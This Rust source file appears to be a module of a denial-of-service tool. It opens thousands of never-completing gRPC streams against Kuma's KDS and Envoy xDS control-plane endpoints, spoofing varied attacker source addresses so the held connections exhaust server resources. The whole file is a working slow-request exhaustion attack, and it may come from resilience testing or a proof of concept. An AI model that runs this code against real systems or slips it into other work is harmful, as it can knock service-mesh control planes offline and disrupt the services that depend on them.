//! Opens streams that never send a message.

use super::HeldConnections;
use super::slow_bodies::hold_requests;
use crate::raw_client::{Http2Client, unfinished_body};
use crate::targets::Targets;

/// Streams to open per connection. No server allows more concurrent streams than this.
const STREAMS_PER_CONNECTION: usize = 1000;

pub(super) async fn run(targets: &Targets, count: usize) -> HeldConnections {
    let endpoints = [
        (
            &targets.kds,
            "/kuma.mesh.v1alpha1.KDSSyncService/GlobalToZoneSync",
        ),
        (
            &targets.xds,
            "/envoy.service.discovery.v3.AggregatedDiscoveryService/StreamAggregatedResources",
        ),
    ];
    let mut held = HeldConnections::default();
    let connections = count.div_ceil(STREAMS_PER_CONNECTION).max(endpoints.len());
    for number in 0..connections {
        let (port, path) = endpoints[number % endpoints.len()];
        let request =
            |connection: &Http2Client| connection.grpc_request(path).body(unfinished_body(""));
        let port = port.with_source(targets.attacker_address(number));
        hold_requests(&mut held, &port, count / connections, request).await;
    }
    held
}
